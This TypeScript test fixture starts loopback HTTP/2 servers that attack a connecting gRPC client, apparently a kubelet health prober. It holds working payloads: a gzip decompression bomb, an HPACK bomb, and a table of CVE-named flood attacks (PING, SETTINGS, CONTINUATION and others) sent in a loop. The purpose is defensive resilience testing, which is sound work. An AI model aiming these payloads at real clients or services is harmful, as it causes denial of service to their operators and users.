/** Implements servers that attack an HTTP/2 client, as a malicious pod could when the kubelet probes it. */
import { once } from 'node:events';
import { type AddressInfo, type Socket, createServer } from 'node:net';
import { gzipSync } from 'node:zlib';
import { Flag, FrameType, block, data, frame, headers, message, settings, words } from './raw-client.ts';
import type { Teardown } from './rpc-fixture.ts';

/** The bytes that a server sends after the first call has arrived. */
export interface HostileAnswer {
  readonly opening?: Buffer;
  /** Bytes that the server sends repeatedly until the client closes the connection. */
  readonly repeated?: Buffer;
}

const responseFields = { ':status': '200', 'content-type': 'application/grpc' };
const head = headers(1, responseFields);
const trailers = headers(1, { 'grpc-status': '0' }, Flag.END_HEADERS | Flag.END_STREAM);

/**
 * Returns a gzip-compressed gRPC health response with the status SERVING. Its only field is repeated until the
 * uncompressed size is `bytes`.
 */
export function compressedHealthAnswer(bytes: number): HostileAnswer {
  const zipped = gzipSync(Buffer.alloc(bytes, Buffer.of(8, 1)));
  const body = message(zipped).fill(1, 0, 1);
  const frames = [headers(1, { ...responseFields, 'grpc-encoding': 'gzip' })];
  for (let at = 0; at < body.length; at += 16_384) frames.push(data(1, body.subarray(at, at + 16_384), 0));
  return { opening: Buffer.concat([...frames, trailers]) };
}

/**
 * A header block that adds a field of 4,000 bytes to the HPACK table, and then references the field 10,000 times with
 * one byte each.
 */
export const hpackBomb = Buffer.concat([block({ x: 'v'.repeat(4000) }).fill(0x40, 0, 1), Buffer.alloc(10_000, 0xbe)]);

/** The known HTTP/2 flood attacks that a server can direct at a client. */
export const floodsOfServers: Readonly<Record<string, HostileAnswer>> = {
  'pings (CVE-2019-9512)': { repeated: frame(FrameType.PING, 0, 0, Buffer.alloc(8)) },
  'priority changes (CVE-2019-9513)': { repeated: frame(FrameType.PRIORITY, 0, 1, Buffer.alloc(5)) },
  'settings (CVE-2019-9515)': { repeated: settings() },
  'empty header fields (CVE-2019-9516)': {
    repeated: frame(FrameType.HEADERS, Flag.END_HEADERS, 1, Buffer.alloc(9000)),
  },
  'empty DATA frames (CVE-2019-9518)': { opening: head, repeated: data(1, Buffer.alloc(0), 0) },
  'CONTINUATION frames (CVE-2023-45288)': {
    opening: headers(1, responseFields, 0),
    repeated: frame(FrameType.CONTINUATION, 0, 1),
  },
  'an HPACK bomb (CVE-2016-6581)': { repeated: frame(FrameType.HEADERS, Flag.END_HEADERS, 1, hpackBomb) },
  'pushed streams': {
    repeated: frame(FrameType.PUSH_PROMISE, Flag.END_HEADERS, 1, Buffer.concat([words(2), block(responseFields)])),
  },
  'informational responses': { repeated: headers(1, { ':status': '103' }) },
};

/**
 * Starts a server on loopback that sends `answer` in response to the first gRPC call on each connection. Returns the
 * port.
 */
export async function serveHostileAnswer(t: Teardown, answer: HostileAnswer): Promise<number> {
  const sockets = new Set<Socket>();
  const server = createServer((socket) => {
    sockets.add(socket);
    socket.on('error', () => socket.destroy()).write(settings());
    const awaitCall = (chunk: Buffer): void => {
      if (!chunk.includes('application/grpc')) return;
      socket.off('data', awaitCall);
      sendAnswer(socket, answer);
    };
    socket.on('data', awaitCall);
  }).listen(0, '127.0.0.1');
  await once(server, 'listening');
  t.teardown(() => {
    server.close();
    for (const socket of sockets) socket.destroy();
  });
  return (server.address() as AddressInfo).port;
}

/** Writes `opening` once, and then writes `repeated` in a loop as fast as the socket accepts data. */
export function sendAnswer(socket: Socket, { opening, repeated }: HostileAnswer): void {
  if (opening) socket.write(opening);
  if (!repeated) return;
  const batch = Buffer.alloc(repeated.length * Math.ceil(16_384 / repeated.length), repeated);
  const sendMore = (error?: Error | null): void => {
    if (!error && socket.writable) socket.write(batch, (failure) => setImmediate(sendMore, failure));
  };
  sendMore();
}
